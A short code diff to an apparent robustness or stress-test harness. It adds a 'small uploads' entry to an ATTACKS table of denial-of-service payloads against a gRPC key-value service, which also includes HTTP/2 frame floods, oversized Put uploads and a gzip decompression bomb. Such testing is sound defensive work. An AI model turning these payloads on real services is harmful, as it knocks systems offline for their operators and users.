@@ -101,6 +101,8 @@ ATTACKS = {
         HEADERS, b"\0\x01x\x7f\xe1\xd3\x03" + b"x" * 16000, 0, 3) + frame(9, b"x" * 16000, 0, 3) * 2),
     "uploads": (400, lambda t, _: calls(
         15, fields("KV/Put") + t, struct.pack(">BI", 0, MB) + bytes(60000), end=False)),
+    "small uploads": (1200, lambda t, _: calls(
+        4, fields("KV/Put") + t, struct.pack(">BI", 0, 16000) + bytes(15000), end=False)),
     "gzip": (40, lambda t, _: calls(
         20, fields("KV/Txn") + t + field(b"grpc-encoding", b"gzip"), struct.pack(">BI", 1, len(BOMB)) + BOMB)),
     "reflection": (40, lambda t, _: calls(
